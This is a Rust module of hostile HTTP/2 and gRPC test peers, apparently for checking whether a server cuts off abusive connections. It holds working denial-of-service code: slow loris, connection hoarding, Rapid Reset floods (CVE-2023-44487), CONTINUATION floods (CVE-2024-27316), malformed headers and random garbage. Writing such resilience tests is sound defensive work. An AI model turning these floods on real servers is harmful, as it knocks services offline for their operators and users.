//! Peers that attack a server, or misuse it by mistake. Each function returns what happened to its
//! connections, so that the caller can check whether the server cut them off.

use std::{io, net::SocketAddr, time::Duration};

use bytes::Bytes;
use h2::Reason;
use http::Request;
use tokio::{
    io::{AsyncReadExt as _, AsyncWriteExt as _},
    net::TcpStream,
    task::JoinSet,
    time::{Instant, sleep, timeout},
};
use wardkeep_kit::frames::{
    CONTINUATION, END_HEADERS, END_STREAM, HEADERS, PREFACE, SETTINGS, frame, frame_header,
};

/// Time limit of one attack.
const PATIENCE: Duration = Duration::from_secs(30);

/// Opens this many connections and sends nothing on them. Returns fewer if the server, or its kernel, accepts
/// no more.
pub async fn silent(server: SocketAddr, connections: usize) -> Vec<TcpStream> {
    let mut open = Vec::new();
    for _ in 0..connections {
        match timeout(Duration::from_secs(10), TcpStream::connect(server)).await {
            Ok(Ok(stream)) => open.push(stream),
            _ => break,
        }
    }
    open
}

/// Opens this many connections as another user of this machine, starts HTTP/2 correctly on each, and holds
/// them. Needs root.
///
/// # Errors
/// Fails if no thread can be started.
pub fn hoard(user: u32, server: SocketAddr, connections: usize) -> io::Result<Vec<std::net::TcpStream>> {
    use std::io::Write as _;
    // A socket belongs to the user of the thread that opened it.
    let open = move || {
        nix::unistd::setfsuid(user.into());
        let one = || {
            let mut stream = std::net::TcpStream::connect_timeout(&server, Duration::from_secs(5))?;
            stream.write_all(&[PREFACE, &frame_header(0, SETTINGS, 0, 0)].concat())?;
            io::Result::Ok(stream)
        };
        (0..connections).map_while(|_| one().ok()).collect()
    };
    let thread = std::thread::Builder::new().spawn(open)?;
    thread.join().map_err(|_| io::Error::other("the stranger panicked"))
}

/// Returns how many of these connections the server closes within `patience`.
pub async fn closed(connections: Vec<TcpStream>, patience: Duration) -> usize {
    let mut ends = JoinSet::new();
    for mut stream in connections {
        ends.spawn(async move {
            let mut sink = [0; 512];
            timeout(patience, async { while matches!(stream.read(&mut sink).await, Ok(n) if n > 0) {} })
                .await
                .is_ok()
        });
    }
    let mut closed = 0;
    while let Some(ended) = ends.join_next().await {
        closed += usize::from(ended.unwrap_or(false));
    }
    closed
}

/// Opens this many connections, starts HTTP/2 correctly on each, and then sends the headers of the first
/// request byte by byte, without ever finishing them. Returns how many connections the server cuts off within
/// `patience`.
pub async fn slow_loris(server: SocketAddr, connections: usize, patience: Duration) -> usize {
    let mut peers = JoinSet::new();
    for _ in 0..connections {
        peers.spawn(async move { timeout(patience, one_slow_loris(server)).await.is_ok() });
    }
    let mut cut_off = 0;
    while let Some(ended) = peers.join_next().await {
        cut_off += usize::from(ended.unwrap_or(false));
    }
    cut_off
}

/// Returns when the server has cut it off.
async fn one_slow_loris(server: SocketAddr) -> io::Result<()> {
    let mut stream = handshake(server).await?;
    stream.write_all(&frame_header(16_000, HEADERS, END_STREAM, 1)).await?;
    let (mut read, mut write) = stream.split();
    let hearing = async {
        let mut sink = [0; 512];
        while read.read(&mut sink).await? > 0 {}
        Ok(())
    };
    let dripping = async {
        loop {
            write.write_all(&[0]).await?;
            sleep(Duration::from_millis(500)).await;
        }
    };
    tokio::select! {
        ended = hearing => ended,
        ended = dripping => ended,
    }
}

async fn handshake(server: SocketAddr) -> io::Result<TcpStream> {
    let mut stream = TcpStream::connect(server).await?;
    stream.set_nodelay(true)?;
    stream.write_all(PREFACE).await?;
    stream.write_all(&frame_header(0, SETTINGS, 0, 0)).await?;
    Ok(stream)
}

/// The result of a flood.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub struct Flood {
    /// Requests that were sent.
    pub sent: usize,
    /// Whether the server ended the connection.
    pub cut_off: bool,
}

/// Opens this many requests on one connection and resets each at once (CVE-2023-44487).
///
/// # Errors
/// Fails if it cannot connect.
pub async fn rapid_reset(server: SocketAddr, path: &str, requests: usize) -> io::Result<Flood> {
    let stream = TcpStream::connect(server).await?;
    let mut builder = h2::client::Builder::new();
    builder.max_concurrent_reset_streams(1 << 20).reset_stream_duration(Duration::from_millis(100));
    let (mut sender, connection) = builder.handshake::<_, Bytes>(stream).await.map_err(io::Error::other)?;
    let mut driving = JoinSet::new();
    driving.spawn(async move {
        // The next request fails if the connection has ended.
        let _ = connection.await;
    });
    let mut sent = 0;
    let flood = async {
        while sent < requests {
            sender = sender.clone().ready().await?;
            let (_, mut body) = sender.send_request(request(server, path), false)?;
            body.send_reset(Reason::CANCEL);
            sent += 1;
            if sent % 256 == 0 {
                tokio::task::yield_now().await;
            }
        }
        // The last request is not reset. It is answered only if the connection still works.
        sender = sender.clone().ready().await?;
        let (answer, _) = sender.send_request(request(server, path), true)?;
        answer.await.map(drop)
    };
    let ended: Result<Result<(), h2::Error>, _> = timeout(PATIENCE, flood).await;
    Ok(Flood { sent, cut_off: matches!(ended, Ok(Err(_))) })
}

fn request(server: SocketAddr, path: &str) -> Request<()> {
    let mut request = Request::new(());
    *request.method_mut() = http::Method::POST;
    // Always parses: both parts come from this suite.
    if let Ok(uri) = format!("http://{server}{path}").parse() {
        *request.uri_mut() = uri;
    }
    request.headers_mut().insert("content-type", http::HeaderValue::from_static("application/grpc"));
    request.headers_mut().insert("te", http::HeaderValue::from_static("trailers"));
    request
}

/// Sends this many requests with forbidden headers on one connection.
///
/// # Errors
/// Fails if it cannot connect.
pub async fn malformed_headers(server: SocketAddr, requests: usize) -> io::Result<Flood> {
    // In HPACK: `GET`, `http`, `/`, and a header with a name in capitals, which HTTP/2 forbids.
    let block = [&[0x82, 0x86, 0x84, 0x00, 0x03][..], b"BAD", &[0x01, b'x']].concat();
    flood(server, requests, |n| {
        let stream = u32::try_from(n).unwrap_or(0) * 2 + 1;
        frame(HEADERS, END_STREAM | END_HEADERS, stream, &block)
    })
    .await
}

/// Starts the headers of a request and continues them for this many frames, without an end, on one connection
/// (CVE-2024-27316).
///
/// # Errors
/// Fails if it cannot connect.
pub async fn endless_headers(server: SocketAddr, frames: usize) -> io::Result<Flood> {
    // The same header, of 124 encoded bytes, again and again.
    let one = [&[0x00, 0x01, b'a', 0x78][..], &[b'x'; 120]].concat();
    let block = one.repeat(100);
    flood(server, frames, |n| {
        let kind = if n == 0 { HEADERS } else { CONTINUATION };
        frame(kind, 0, 1, &block)
    })
    .await
}

async fn flood(server: SocketAddr, frames: usize, frame: impl Fn(usize) -> Vec<u8>) -> io::Result<Flood> {
    let mut stream = handshake(server).await?;
    let (mut read, mut write) = stream.split();
    let mut sent = 0;
    let ended = {
        let sending = async {
            for n in 0..frames {
                write.write_all(&frame(n)).await?;
                sent += 1;
            }
            Ok::<_, io::Error>(())
        };
        let mut sink = vec![0; 16 * 1024];
        let hearing = async { while matches!(read.read(&mut sink).await, Ok(n) if n > 0) {} };
        // The server may object only after everything has been sent.
        let sent_and_heard = async {
            tokio::pin!(hearing);
            tokio::select! {
                biased;
                () = &mut hearing => return true,
                sent = sending => if sent.is_err() { return true },
            }
            timeout(Duration::from_secs(1), hearing).await.is_ok()
        };
        timeout(PATIENCE, sent_and_heard).await
    };
    Ok(Flood { sent, cut_off: ended.unwrap_or(false) })
}

/// Sends invalid messages, each on a connection of its own, and then plain noise. Returns how many messages
/// the server accepted or left without an answer.
///
/// # Errors
/// Fails if it cannot connect, or if the server keeps a connection open that got only noise.
pub async fn garbage(server: SocketAddr, path: &str, seed: u64) -> io::Result<usize> {
    let mut rng = fastrand::Rng::with_seed(seed);
    let mut noise = |length: usize| (0..length).map(|_| rng.u8(..)).collect::<Vec<u8>>();
    let message =
        |flag: u8, length: u32, bytes: Vec<u8>| [&[flag][..], &length.to_be_bytes(), &bytes].concat();
    let messages = [
        // Not protobuf.
        message(0, 64, vec![0xff; 64]),
        // Marked as compressed, without a `grpc-encoding`.
        message(1, 64, noise(64)),
        // An undefined flag.
        message(0x5a, 64, noise(64)),
        // Announces 4 GiB.
        message(0, u32::MAX, noise(64)),
        // 8 MiB long.
        message(0, 8 << 20, noise(8 << 20)),
        // Shorter than announced.
        message(0, 1_000, noise(10)),
        // Too short for the 5 bytes in front of each message.
        noise(3),
    ];
    let mut taken = 0;
    for body in messages {
        let status =
            timeout(PATIENCE, post(server, path, body)).await.map_err(|_| io::ErrorKind::TimedOut)?;
        taken += usize::from(!matches!(status, Ok(code) if code != "0"));
    }
    for bytes in [noise(64), noise(64 << 10), [PREFACE, &noise(4 << 10)].concat()] {
        let mut stream = TcpStream::connect(server).await?;
        let begun = Instant::now();
        // The server may close the connection before everything is written.
        let _ = stream.write_all(&bytes).await;
        let _ = stream.shutdown().await;
        let rest = async { while matches!(stream.read(&mut [0; 512]).await, Ok(n) if n > 0) {} };
        if timeout(PATIENCE, rest).await.is_err() {
            return Err(io::Error::other(format!("noise kept a connection for {:?}", begun.elapsed())));
        }
    }
    Ok(taken)
}

/// Sends a body and returns the gRPC status of the answer.
async fn post(server: SocketAddr, path: &str, body: Vec<u8>) -> Result<String, h2::Error> {
    let stream = TcpStream::connect(server).await.map_err(|_| Reason::CONNECT_ERROR)?;
    let (sender, connection) = h2::client::handshake(stream).await?;
    let mut driving = JoinSet::new();
    driving.spawn(async move {
        let _ = connection.await;
    });
    let (answer, mut out) = sender.ready().await?.send_request(request(server, path), false)?;
    let sending = async {
        let mut left = Bytes::from(body);
        while !left.is_empty() {
            out.reserve_capacity(left.len());
            match std::future::poll_fn(|context| out.poll_capacity(context)).await {
                Some(Ok(room)) => {
                    let piece = left.split_to(room.min(left.len()));
                    if out.send_data(piece, left.is_empty()).is_err() {
                        break;
                    }
                }
                // The server answered before everything was sent.
                _ => break,
            }
        }
        std::future::pending::<()>().await;
    };
    let answered = async {
        let (head, mut body) = answer.await?.into_parts();
        while let Some(data) = body.data().await {
            let _ = body.flow_control().release_capacity(data?.len());
        }
        let trailers = body.trailers().await?;
        let status = head.headers.get("grpc-status").cloned();
        let status = status.or_else(|| trailers?.get("grpc-status").cloned());
        Ok(status.and_then(|s| s.to_str().map(str::to_owned).ok()).unwrap_or_default())
    };
    tokio::select! {
        () = sending => Ok(String::new()),
        status = answered => status,
    }
}
